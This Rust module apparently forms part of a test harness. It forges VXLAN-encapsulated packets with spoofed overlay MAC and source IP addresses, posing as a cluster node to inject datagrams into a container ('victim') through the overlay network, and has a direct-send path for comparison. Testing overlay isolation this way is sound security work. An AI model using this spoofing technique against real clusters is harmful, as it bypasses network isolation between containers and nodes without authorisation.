//! Forges the VXLAN packets (RFC 7348) that nodes exchange, from a sender that is not a node.

use std::io;
use std::net::{Ipv4Addr, SocketAddrV4, UdpSocket};

/// VNI and UDP port of the overlay network.
const VNI: u32 = 2377;
const PORT: u16 = 2377;
/// A closed UDP port. The victim only counts the packets that arrive.
const CLOSED_PORT: u16 = 7;

/// Sends an encapsulated datagram to a container through its node, posing as another node.
pub(crate) fn send_encapsulated(node: &str, victim: &str) -> io::Result<()> {
    let (node, victim) = (address(node)?, address(victim)?);
    let mut packet = vec![8, 0, 0, 0];
    packet.extend((VNI << 8).to_be_bytes());
    // Overlay MAC addresses are derived from the nodes' IP addresses.
    for ip in [node, Ipv4Addr::LOCALHOST] {
        packet.extend([2, 0x42]);
        packet.extend(ip.octets());
    }
    packet.extend([8, 0]);
    let mut head = [0x45, 0, 0, 28, 0, 0, 0, 0, 64, 17, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0];
    // Use the subnet's first address as the source, since no reply is needed.
    let [a, b, c, _] = victim.octets();
    head[12..16].copy_from_slice(&[a, b, c, 1]);
    head[16..].copy_from_slice(&victim.octets());
    let sum: u32 = head.chunks(2).map(|pair| u32::from(pair[0]) << 8 | u32::from(pair[1])).sum();
    let sum = !((sum & 0xffff) + (sum >> 16)) as u16;
    head[10..12].copy_from_slice(&sum.to_be_bytes());
    packet.extend(head);
    for field in [CLOSED_PORT, CLOSED_PORT, 8, 0] {
        packet.extend(field.to_be_bytes());
    }
    send(SocketAddrV4::new(node, PORT), &packet)
}

/// Sends the datagram directly, without encapsulation.
pub(crate) fn send_direct(victim: &str) -> io::Result<()> {
    send(SocketAddrV4::new(address(victim)?, CLOSED_PORT), &[])
}

fn send(to: SocketAddrV4, packet: &[u8]) -> io::Result<()> {
    UdpSocket::bind((Ipv4Addr::UNSPECIFIED, 0))?.send_to(packet, to).map(drop)
}

fn address(text: &str) -> io::Result<Ipv4Addr> {
    text.parse().map_err(io::Error::other)
}
